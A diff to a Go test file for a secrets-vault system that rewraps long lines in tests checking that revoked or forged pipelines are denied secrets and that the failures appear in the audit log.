+				Vault: "ml", Name: "train", Encrypted: sealedValue,
+			}))
 		}, "was revoked"},
 	} {
 		p.mustSet("train", "DB=hizo://ml/db#password", "A")
-		if _, err := pipelines.SetIdentities(ctx, &hizov1.SetIdentitiesRequest{Vault: "ml", Name: "train", Add: []string{"train"}}); err != nil {
+		if _, err := pipelines.SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
+			Vault: "ml", Name: "train", Add: []string{"train"},
+		}); err != nil {
 			t.Fatal(err)
 		}
 		if _, err := fetch(ctx, p.train, c.r); err != nil {
 			t.Errorf("%s, before: %v", c.what, err)
 		}
 		var once sync.Once
-		change := New(func(ctx context.Context, cmd fsm.Command, propose func(context.Context, fsm.Command) (fsm.Result, error)) (fsm.Result, error) {
+		change := New(func(
+			ctx context.Context, cmd fsm.Command, propose func(context.Context, fsm.Command) (fsm.Result, error),
+		) (fsm.Result, error) {
 			if cmd.Principal == p.train.Principal && cmd.Body != nil {
 				once.Do(func() {
 					if err := c.change(); err != nil {
@@ -530,7 +643,9 @@ func testForgedPipelinesGrantNothing(t *testing.T, p *pipelines) {
 	})
 	for what, r := range map[string]inject.Request{
 		"all": {Pipeline: true}, "sealed": sealed("A", a),
-		"reference": {References: []name.Reference{{Resource: name.Resource{Vault: "ml", Path: "db"}, Field: "password"}}},
+		"reference": {
+			References: []name.Reference{{Resource: name.Resource{Vault: "ml", Path: "db"}, Field: "password"}},
+		},
 	} {
 		if got, err := fetch(ctx, p.train, r); err == nil {
 			t.Errorf("%s: a forged pipeline gave %v", what, got)
@@ -541,7 +656,8 @@ func testForgedPipelinesGrantNothing(t *testing.T, p *pipelines) {
 	}
 	p.Await("the attempts on record", func() bool {
 		return slices.ContainsFunc(p.newest("workload/train", 10), func(r *hizov1.AuditRecord) bool {
-			return r.GetAction() == "authorize" && r.GetDecision() == "failed" && strings.Contains(r.GetDetail(), "changed outside the cluster")
+			return r.GetAction() == "authorize" && r.GetDecision() == "failed" &&
+				strings.Contains(r.GetDetail(), "changed outside the cluster")
 		})
 	})
 	forge(func(*fsm.Pipeline) {}) // as it was: authentic again
